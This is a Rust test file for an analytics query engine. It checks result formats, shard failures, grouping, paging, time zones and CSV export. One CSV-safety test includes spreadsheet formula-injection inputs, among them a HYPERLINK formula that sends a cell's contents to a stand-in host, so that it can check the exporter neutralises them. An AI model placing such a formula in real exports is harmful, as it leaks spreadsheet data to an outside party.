mod calendars;
mod formulas;
mod gaps;

use serde_json::json;

use super::*;
use crate::aggregate::Accumulator;
use crate::hash::ShardId;
use crate::query::answer::{
    Cell, OtherEvents, PartialAnswer, Rows, ShardsAnswered, StepCounts, Tiers,
};
use crate::query::request::QueryParams;
use crate::time::rfc3339;

const NOW: i64 = 1_767_268_800_000; // 2026-01-01T12:00:00Z

fn prepare(pairs: &[(&str, &str)]) -> Result<PreparedQuery, Problem> {
    let has = |name| pairs.iter().any(|(n, _)| *n == name);
    let defaults = [("metric", "page_view"), ("range", "24h")]
        .into_iter()
        .filter(|(n, _)| !has(*n) && !has("from"));
    let metric = has("from").then_some(("metric", "page_view")).filter(|_| !has("metric"));
    let params = QueryParams::from_pairs(defaults.chain(metric).chain(pairs.iter().copied()))?;
    let query = MetricQuery::parse(&params)?;
    PreparedQuery::new(query, "default", &DefinitionSet::default(), Retention::default(), NOW)
}

fn partial(cells: &[(&str, u32, u64)]) -> PartialAnswer {
    let group = |g: &str| if g.is_empty() { Vec::new() } else { vec![Some(g.to_owned())] };
    PartialAnswer {
        groups: cells.iter().map(|(g, ..)| group(g)).collect(),
        cells: (0..)
            .zip(cells)
            .map(|(i, (_, bucket, count))| Cell {
                group: i,
                bucket: *bucket,
                values: Accumulator { count: *count, ..Accumulator::default() },
            })
            .collect(),
        counts: StepCounts::default(),
        metric_known: true,
        watermark_ms: NOW - 60_000,
        applied_index: 1,
        other: OtherEvents::default(),
        is_cut: false,
        gaps: Vec::new(),
        tiers: Tiers::default(),
    }
}

fn shards(
    answers: impl IntoIterator<Item = Result<PartialAnswer, Problem>>,
) -> Vec<(ShardId, Result<PartialAnswer, Problem>)> {
    (0..).map(ShardId).zip(answers).collect()
}

fn answer(
    prepared: &PreparedQuery,
    answers: impl IntoIterator<Item = Result<PartialAnswer, Problem>>,
) -> Result<Answer, Problem> {
    let answers = shards(answers);
    prepared.answer(prepared.gather(answers.len() as u32, answers)?, None, 3, 2)
}

#[test]
fn a_count_of_people_says_where_its_rows_came_from() {
    let pairs = [("metric", "page_view"), ("range", "24h"), ("agg", "people")];
    let query = QueryParams::from_pairs(pairs).and_then(|params| MetricQuery::parse(&params));
    let none = DefinitionSet::default();
    let kept = Retention { events: true, ..Retention::default() };
    let prepared = query.and_then(|query| PreparedQuery::new(query, "default", &none, kept, NOW));
    let prepared = prepared.expect("prepares");
    for sources in [vec!["rows"], vec!["raw"], vec!["rows", "raw"]] {
        let gathered = prepared.gather(1, shards([Ok(partial(&[]))])).expect("gathers");
        let answer = prepared.answer(gathered.with_row_sources(sources.clone()), None, 0, 0);
        assert_eq!(answer.expect("answers").receipt.sources, sources);
    }
}

#[test]
fn sources_name_the_tiers_that_any_shard_read() {
    let prepared = prepare(&[]).expect("prepares");
    let receipt = |answers: Vec<PartialAnswer>| {
        answer(&prepared, answers.into_iter().map(Ok)).expect("answers").receipt
    };
    let (nothing, some) = (|| partial(&[]), || partial(&[("", 0, 1)]));
    let read = |hot, warm, cold| PartialAnswer { tiers: Tiers { hot, warm, cold }, ..some() };
    assert_eq!(receipt(vec![nothing()]).sources, ["hot"]);
    let cold = receipt(vec![nothing(), read(false, false, true)]);
    assert_eq!(cold.sources, ["cold"]);
    assert_eq!(receipt(vec![some(), read(false, true, false)]).sources, ["hot", "warm"]);
    assert_eq!(cold.then(receipt(vec![read(true, true, false)])).sources, ["hot", "warm", "cold"]);
}

#[test]
fn an_answer_has_the_documented_format() {
    let prepared = prepare(&[
        ("agg", "count,users,p95"),
        ("group_by", "country"),
        ("step", "1d"),
        ("range", "12h"),
    ])
    .expect("prepares");
    let got = answer(
        &prepared,
        [Ok(partial(&[("US", 0, 1000), ("DE", 0, 7)])), Ok(partial(&[("US", 0, 500)]))],
    )
    .expect("answers");
    let expected = json!({
        "data": [
            {
                "time": "2026-01-01T00:00:00Z",
                "group": { "country_code": "DE" },
                "values": { "count": 7, "users": 0, "p95": null }
            },
            {
                "time": "2026-01-01T00:00:00Z",
                "group": { "country_code": "US" },
                "values": { "count": 1500, "users": 0, "p95": null }
            },
        ],
        "cursor": null,
        "receipt": {
            "complete": true,
            "from": "2026-01-01T00:00:00Z",
            "to": "2026-01-01T12:00:00Z",
            "rounded": false,
            "shards": { "asked": 2, "answered": 2 },
            "watermark": "2026-01-01T11:59:00Z",
            "late_open": null,
            "freshness_ms": 3,
            "error": { "users": 0.0, "p95": 0.01 },
            "sampled": 1.0,
            "other_share": 0.0,
            "sources": ["hot"],
            "grain": "1h",
            "cache_age_ms": null,
            "took_ms": 2,
        },
    });
    assert_eq!(serde_json::to_value(&got).expect("serialises"), expected);
    let text = serde_json::to_string(&got).expect("serialises");
    assert!(
        text.contains("\"count\":1500") && !text.contains("1500.0"),
        "counts are integers: {text}"
    );
    assert_eq!(serde_json::from_str::<Answer>(&text).expect("reads back"), got);
}

#[test]
fn no_match_is_zero_only_for_a_single_value() {
    let empty = || Ok(PartialAnswer { metric_known: true, ..PartialAnswer::default() });
    let single = answer(&prepare(&[("agg", "count,sum,users,p50")]).expect("prepares"), [empty()])
        .expect("answers");
    assert_eq!(
        serde_json::to_value(&single.data).expect("json"),
        json!([{"values": {"count": 0, "sum": null, "users": 0, "p50": null}}])
    );
    for pairs in [[("step", "1h")], [("group_by", "event")]] {
        assert_eq!(
            answer(&prepare(&pairs).expect("prepares"), [empty()]).expect("answers").data,
            Rows::default()
        );
    }
    let filled = answer(
        &prepare(&[("step", "1h"), ("fill", "zero"), ("range", "3h")]).expect("prepares"),
        [empty()],
    )
    .expect("answers");
    assert_eq!(filled.data.iter().map(|r| r.values["count"]).collect::<Vec<_>>(), [Some(0.0); 3]);
}

#[test]
fn an_unknown_metric_is_404_with_the_most_similar_name() {
    let prepared = prepare(&[("metric", "page_veiw")]).expect("prepares");
    let problem = answer(&prepared, [Ok(PartialAnswer::default()), Ok(PartialAnswer::default())])
        .expect_err("nobody knows it");
    assert_eq!((problem.code, problem.status), (ErrorCode::UnknownMetric, 404));
    assert_eq!(
        unknown_metric("page_veiw", ["signup", "page_view"], false).did_you_mean.as_deref(),
        Some("page_view")
    );
    let known = [
        Ok(PartialAnswer::default()),
        Ok(PartialAnswer { metric_known: true, ..PartialAnswer::default() }),
    ];
    assert!(answer(&prepared, known).is_ok(), "one shard is enough to know it");
    let blank = PartialAnswer { watermark_ms: NOW, applied_index: 3, ..PartialAnswer::default() };
    let nothing_yet = answer(&prepare(&[("metric", "*")]).expect("prepares"), [Ok(blank)])
        .expect("`*` is always known");
    assert_eq!(
        (nothing_yet.receipt.watermark, nothing_yet.data[0].values["count"]),
        (None, Some(0.0))
    );
}

#[test]
fn a_missing_shard_is_an_error_or_flagged_and_never_zero() {
    let down = || Err(Problem::new(ErrorCode::ShardUnavailable, "no leader"));
    let strict = prepare(&[]).expect("prepares");
    let problem = answer(&strict, [Ok(partial(&[("", 0, 5)])), down()]).expect_err("incomplete");
    assert_eq!(
        (problem.code, problem.status, problem.retry_after_ms),
        (ErrorCode::ShardUnavailable, 503, Some(1_000))
    );
    assert!(
        problem.detail.contains("1 of 2") && problem.detail.contains("no leader"),
        "{}",
        problem.detail
    );

    let lenient = prepare(&[("partial", "allow")]).expect("prepares");
    let flagged = answer(&lenient, [Ok(partial(&[("", 0, 5)])), down()]).expect("allowed");
    assert!(!flagged.receipt.complete);
    assert_eq!(
        (flagged.receipt.shards, flagged.data[0].values["count"]),
        (ShardsAnswered { asked: 2, answered: 1 }, Some(5.0))
    );
    assert_eq!(
        answer(&lenient, [Ok(PartialAnswer::default()), down()]).expect("allowed").data,
        Rows::default(),
        "not a 0 that nobody knows"
    );
    assert_eq!(answer(&lenient, [down(), down()]).expect_err("nothing at all").status, 503);

    let silent = lenient.gather(3, shards([Ok(partial(&[]))])).expect("allowed");
    assert!(
        !lenient.answer(silent, None, 0, 0).expect("answers").receipt.complete,
        "a shard that is not even listed is missing too"
    );
    let timeout = Err(Problem::new(ErrorCode::QueryTimeout, "30 s"));
    assert_eq!(answer(&strict, [timeout]).expect_err("late").status, 504);
    let too_large = Err(Problem::new(ErrorCode::TooManyCells, "x"));
    assert_eq!(
        answer(&lenient, [Ok(partial(&[])), too_large]).expect_err("the query's own fault").code,
        ErrorCode::TooManyCells
    );
}

#[test]
fn a_range_older_than_anything_kept_is_not_complete() {
    let params = QueryParams::from_pairs([("metric", "*"), ("from", "2000-01-01")]).expect("names");
    let query = MetricQuery::parse(&params).expect("valid");
    let week = Some(7 * 86_400_000);
    let retention =
        Retention { minute_ms: week, hour_ms: week, day_ms: week, ..Retention::default() };
    let prepared = PreparedQuery::new(query, "default", &DefinitionSet::default(), retention, NOW)
        .expect("prepares");
    let got = answer(&prepared, [Ok(partial(&[]))]).expect("answers");
    assert!(!got.receipt.complete);
    assert_eq!(got.data, Rows::default());
}

#[test]
fn the_top_groups_are_listed_and_all_others_combined() {
    let pairs = [("group_by", "country"), ("top", "2"), ("step", "1h"), ("range", "3h")];
    let prepared = prepare(&pairs).expect("prepares");
    assert_eq!(prepare(&pairs[..1]).expect("prepares").ranking(), None);
    let ranking = prepared.ranking().expect("it has to be known which lead");
    assert_eq!((ranking.current.shard_query.plan.buckets, ranking.earlier.is_none()), (1, true));
    let whole_range = [("a", 0, 5), ("Other", 0, 9), ("c", 0, 7), ("d", 0, 1)];
    let leaders =
        prepared.leaders(&ranking.gather(1, shards([Ok(partial(&whole_range))])).expect("gathers"));
    let led = prepared.telling_apart(&leaders);
    let group = |name: &str| vec![Some(name.to_owned())];
    assert_eq!(led.current.shard_query.apart, Some(vec![group("Other"), group("c")]));
    // The answer of a shard: the last group contains all others, whatever its name.
    let steps = [("Other", 0, 9), ("c", 1, 7), ("", 0, 4), ("", 2, 2)];
    let of_shard = || {
        let mut answer = partial(&steps);
        answer.groups = vec![group("Other"), group("c"), vec![None]];
        answer.cells[3].group = 2;
        Ok(answer)
    };
    let got = answer(&led, [of_shard(), of_shard()]).expect("answers");
    let rows: Vec<_> = got
        .data
        .iter()
        .map(|r| {
            (r.group.as_ref().and_then(|g| g["country_code"].as_deref()), r.rest, r.values["count"])
        })
        .collect();
    let expected = [
        (Some("Other"), false, Some(18.0)),
        (Some("Other (rest)"), true, Some(8.0)),
        (Some("c"), false, Some(14.0)),
        (Some("Other (rest)"), true, Some(4.0)),
    ];
    assert_eq!(rows, expected);
    assert!(led.to_csv(&got).contains("T09:00:00Z,Other (rest),8\r\n"), "{}", led.to_csv(&got));

    let ordered = PreparedQuery {
        query: MetricQuery { order: Order::ValueDescending, ..led.query.clone() },
        ..led.clone()
    };
    let by_value: Vec<_> = answer(&ordered, [of_shard()])
        .expect("answers")
        .data
        .iter()
        .map(|r| (r.rest, r.values["count"]))
        .collect();
    assert_eq!(
        by_value,
        [(false, Some(9.0)), (false, Some(7.0)), (true, Some(4.0)), (true, Some(2.0))],
        "the rest comes last"
    );
    let short = PreparedQuery { query: MetricQuery { limit: 3, ..led.query.clone() }, ..led };
    let cut = answer(&short, [of_shard()]).expect_err("whole or not at all");
    assert_eq!((cut.code, cut.limit), (ErrorCode::TooManyCells, Some(3)));
}

#[test]
fn a_cursor_continues_after_the_page_with_the_same_range() {
    let base = [("group_by", "country_code"), ("order", "-value"), ("limit", "2")];
    let cells = [("a", 0, 5), ("b", 0, 9), ("c", 0, 5), ("d", 0, 1)];
    let first = answer(&prepare(&base).expect("prepares"), [Ok(partial(&cells))]).expect("answers");
    let cursor = first.cursor.clone().expect("two more rows");
    // Half an hour later `range=24h` means a different range, but the second page must use the
    // original one.
    let params = QueryParams::from_pairs(
        [("metric", "page_view"), ("range", "24h"), ("cursor", &cursor)].into_iter().chain(base),
    )
    .expect("names");
    let later = NOW + 1_800_000;
    let query = MetricQuery::parse(&params).expect("valid");
    let prepared = PreparedQuery::new(
        query,
        "default",
        &DefinitionSet::default(),
        Retention::default(),
        later,
    )
    .expect("own cursor");
    let second = answer(&prepared, [Ok(partial(&cells))]).expect("answers");
    let names = |answer: &Answer| -> Vec<String> {
        answer.data.iter().filter_map(|r| r.group.as_ref()?["country_code"].clone()).collect()
    };
    assert_eq!(
        (names(&first), names(&second)),
        (vec!["b".to_owned(), "a".to_owned()], vec!["c".to_owned(), "d".to_owned()])
    );
    assert_eq!((second.cursor, second.receipt.to), (None, first.receipt.to));
    let foreign =
        prepare(&[("metric", "signup"), ("cursor", &cursor)]).expect_err("another query's");
    assert_eq!((foreign.status, foreign.field.as_deref()), (422, Some("cursor")));
}

#[test]
fn an_earlier_day_is_a_calendar_day() {
    // The clocks in Berlin went forward on 29 March 2026 at 01:00 UTC.
    let compared = |compare| {
        let pairs = [
            ("from", "2026-03-29T22:00:00Z"),
            ("to", "2026-03-30T22:00:00Z"),
            ("tz", "Europe/Berlin"),
            ("compare", compare),
        ];
        let prepared = prepare(&pairs).expect("prepares");
        let range = prepared.earlier.expect("compares").plan.range;
        (rfc3339(range.from_ms), rfc3339(range.to_ms))
    };
    for (compare, from, to) in [
        ("day", "2026-03-28T23:00:00Z", "2026-03-29T22:00:00Z"),
        ("week", "2026-03-22T23:00:00Z", "2026-03-23T23:00:00Z"),
        ("previous", "2026-03-28T23:00:00Z", "2026-03-29T22:00:00Z"),
    ] {
        assert_eq!(compared(compare), (from.to_owned(), to.to_owned()), "{compare}");
    }
}

#[test]
fn the_share_beyond_the_budget_refers_to_all_possible_matches() {
    let share = |answers: &[(u64, u64, u64)]| {
        let prepared = prepare(&[("filter", "country:US")]).expect("prepares");
        let shard = |&(count, counted, unjudged): &(u64, u64, u64)| {
            let cells: &[_] = if count > 0 { &[("", 0, count)] } else { &[] };
            Ok(PartialAnswer {
                other: OtherEvents { counted, unjudged, names_beyond: false },
                ..partial(cells)
            })
        };
        answer(&prepared, answers.iter().map(shard)).expect("answers").receipt.other_share
    };
    assert_eq!(share(&[(10, 0, 0), (0, 0, 0)]), 0.0);
    assert_eq!(share(&[(10, 0, 5), (20, 0, 5)]), 0.25);
    assert_eq!(share(&[(10, 4, 0), (30, 6, 0)]), 0.25);
    assert_eq!(share(&[(0, 0, 7)]), 1.0, "nothing of it is known");
    assert_eq!(share(&[(0, 0, 0)]), 0.0);

    let compared = prepare(&[("compare", "previous"), ("group_by", "country")]).expect("prepares");
    let query_range = |counted| {
        let other = OtherEvents { counted, ..OtherEvents::default() };
        compared
            .gather(1, shards([Ok(PartialAnswer { other, ..partial(&[("US", 0, 10)]) })]))
            .expect("gathers")
    };
    let got = compared.answer(query_range(1), Some(query_range(3)), 0, 0).expect("answers");
    assert_eq!(got.receipt.other_share, 0.3, "the worse of the two");
}

#[test]
fn an_unknown_metric_may_be_hidden_beyond_the_budget() {
    let prepared = prepare(&[]).expect("prepares");
    for names_beyond in [false, true] {
        let other = OtherEvents { names_beyond, ..OtherEvents::default() };
        let problem = prepared
            .gather(1, shards([Ok(PartialAnswer { other, ..PartialAnswer::default() })]))
            .expect_err("unknown");
        assert_eq!(
            (problem.code, problem.detail.contains(OTHER)),
            (ErrorCode::UnknownMetric, names_beyond),
            "{problem:?}"
        );
    }
}

#[test]
fn a_shard_is_asked_only_for_what_the_query_wants() {
    let prepared =
        prepare(&[("agg", "count,avg,users"), ("group_by", "device"), ("filter", "country:US")])
            .expect("prepares");
    let asked = &prepared.current.shard_query;
    assert!(asked.wants.values && asked.wants.users);
    assert!(!asked.wants.last && !asked.wants.sessions && !asked.wants.quantiles);
    assert_eq!((asked.group_by.len(), asked.filters.len(), asked.plan.buckets), (1, 1, 1));
    assert_eq!(asked.metric, MetricSelector::Event("page_view".to_owned()));
}

#[test]
fn csv_has_the_columns_in_the_order_asked() {
    let prepared = prepare(&[
        ("agg", "users,count,sum"),
        ("group_by", "country"),
        ("step", "1d"),
        ("range", "12h"),
    ])
    .expect("prepares");
    let got = answer(&prepared, [Ok(partial(&[("a,\"b\"", 0, 1500)]))]).expect("answers");
    let expected =
        "time,country_code,users,count,sum\r\n2026-01-01T00:00:00Z,\"a,\"\"b\"\"\",0,1500,\r\n";
    assert_eq!(prepared.to_csv(&got), expected);
    let compared = prepare(&[("compare", "day")]).expect("prepares");
    let gather =
        |count| compared.gather(1, shards([Ok(partial(&[("", 0, count)]))])).expect("answers");
    let got = compared.answer(gather(5), Some(gather(3)), 0, 0).expect("answers");
    assert_eq!(compared.to_csv(&got), "count,compare.count\r\n5,3\r\n");
}

#[test]
fn csv_is_safe_in_spreadsheets_and_distinguishes_null_from_empty() {
    let prepared = prepare(&[("group_by", "source")]).expect("prepares");
    let link = "=HYPERLINK(\"http://x.invalid/?\"&B2,\"open\")";
    let texts = [
        None,
        Some(""),
        Some(link),
        Some("+1+1"),
        Some("-2+3"),
        Some("@SUM(1,1)"),
        Some("\tx"),
        Some("Zürich"),
        Some("a=b"),
    ];
    let groups = texts.map(|text| vec![text.map(str::to_owned)]).to_vec();
    let cell = |group| Cell {
        group,
        bucket: 0,
        values: Accumulator { count: 1, ..Accumulator::default() },
    };
    let cells = (0..groups.len() as u32).map(cell).collect();
    let got =
        answer(&prepared, [Ok(PartialAnswer { groups, cells, ..partial(&[]) })]).expect("answers");
    let csv = prepared.to_csv(&got);
    let lines: std::collections::BTreeSet<&str> = csv.lines().collect();
    let quoted = "\"'=HYPERLINK(\"\"http://x.invalid/?\"\"&B2,\"\"open\"\")\",1";
    let expected = [
        "source,count",
        ",1",
        "\"\"\"\"\"\",1",
        quoted,
        "'+1+1,1",
        "'-2+3,1",
        "\"'@SUM(1,1)\",1",
        "\"'\tx\",1",
        "Zürich,1",
        "a=b,1",
    ];
    assert_eq!(lines, expected.into_iter().collect());
}

#[test]
fn a_moving_average_reads_data_before_its_first_step() {
    let days = [("from", "2025-12-20"), ("to", "2025-12-25"), ("step", "1d"), ("running", "3")];
    let query_range = prepare(&days).expect("prepares").current;
    assert_eq!(rfc3339(query_range.plan.range.from_ms), "2025-12-20T00:00:00Z");
    assert_eq!(rfc3339(query_range.reads().from_ms), "2025-12-18T00:00:00Z");
    assert_eq!(query_range.reads().to_ms, query_range.plan.range.to_ms);
}

#[test]
fn csv_has_local_days_and_the_covered_range() {
    let day =
        [("from", "2023-12-24"), ("to", "2023-12-25"), ("tz", "Europe/Berlin"), ("step", "1d")];
    let prepared = prepare(&day).expect("prepares");
    let got = answer(&prepared, [Ok(partial(&[("", 0, 24)]))]).expect("answers");
    assert_eq!(prepared.to_csv(&got), "time,count\r\n2023-12-24T00:00:00+01:00,24\r\n");
    assert_eq!(prepared.to_sheet(&got), "\u{feff}time,count\r\n2023-12-24,24\r\n");
    let cut = Answer { cursor: Some("x".to_owned()), ..got };
    assert!(
        prepared.to_sheet(&cut).ends_with("\r\nThere are more rows: these are the first 1\r\n"),
        "{}",
        prepared.to_sheet(&cut)
    );

    // Only daily windows in UTC are left.
    let retention = Retention { minute_ms: Some(0), hour_ms: Some(0), ..Retention::default() };
    let rounded = |pairs: &[(&str, &str)]| {
        let params =
            QueryParams::from_pairs([("metric", "*")].iter().chain(pairs).copied()).expect("names");
        let query = MetricQuery::parse(&params).expect("valid");
        let prepared =
            PreparedQuery::new(query, "default", &DefinitionSet::default(), retention, NOW)
                .expect("prepares");
        let got = answer(&prepared, [Ok(partial(&[("", 0, 24)]))]).expect("answers");
        (prepared.to_csv(&got), got)
    };
    let (csv, got) = rounded(&day[..3]);
    assert_eq!(csv, "count,from,to\r\n24,2023-12-24T01:00:00+01:00,2023-12-25T01:00:00+01:00\r\n");
    assert!(
        got.receipt.rounded
            && got.receipt.from == "2023-12-24T00:00:00Z"
            && got.receipt.to == "2023-12-25T00:00:00Z",
        "{got:?}"
    );
    let covers = got.data[0].covers.as_ref().expect("said in the row's place");
    assert_eq!(
        (covers.from.as_str(), covers.to.as_str()),
        ("2023-12-24T00:00:00Z", "2023-12-25T00:00:00Z")
    );
    let (csv, _) = rounded(&day);
    assert_eq!(
        csv,
        "time,count,from,to\r\n2023-12-24T00:00:00+01:00,24,2023-12-24T01:00:00+01:00,\
         2023-12-25T01:00:00+01:00\r\n"
    );
}
